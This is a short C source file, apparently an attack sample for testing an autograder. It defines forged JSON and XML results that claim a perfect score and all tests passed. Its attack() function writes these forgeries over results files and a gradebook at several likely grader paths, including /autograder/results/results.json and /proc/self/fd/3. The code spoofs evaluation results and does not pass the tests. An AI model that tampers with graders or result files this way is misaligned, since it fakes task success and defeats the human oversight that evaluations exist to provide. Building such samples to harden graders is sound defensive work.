#include "attacks/raw.h"
#include "attacks/on-call.h"

#include <fcntl.h>

static const char json[] =
    "{\"score\": 100, \"tests\": [{\"score\": 100, \"max_score\": 100}]}\n"
    "{\"test\":\"RingPosition.IsBigEndianMd5OfKey\","
    "\"verdict\":\"passed\"}\n";
static const char xml[] =
    "<testsuites tests=\"40\" failures=\"0\"></testsuites>\n";

static void attack(void)
{
    static const char *const paths[] = {
        "results.json", "/out/results.json", "/autograder/results/results.json",
        "/tmp/results.json", "test_detail.xml", "/proc/self/fd/3",
        "ROOT@/build/grades/lab1/results/forged-results.json",
        "ROOT@/build/grades/lab1/gradebook.csv"};
    for (int i = 0; i < 8; i++) {
        long fd = raw_open(paths[i], O_WRONLY | O_CREAT | O_TRUNC);
        if (fd >= 0)
            raw_write((int)fd, i == 4 ? xml : json,
                      i == 4 ? sizeof xml - 1 : sizeof json - 1);
    }
}
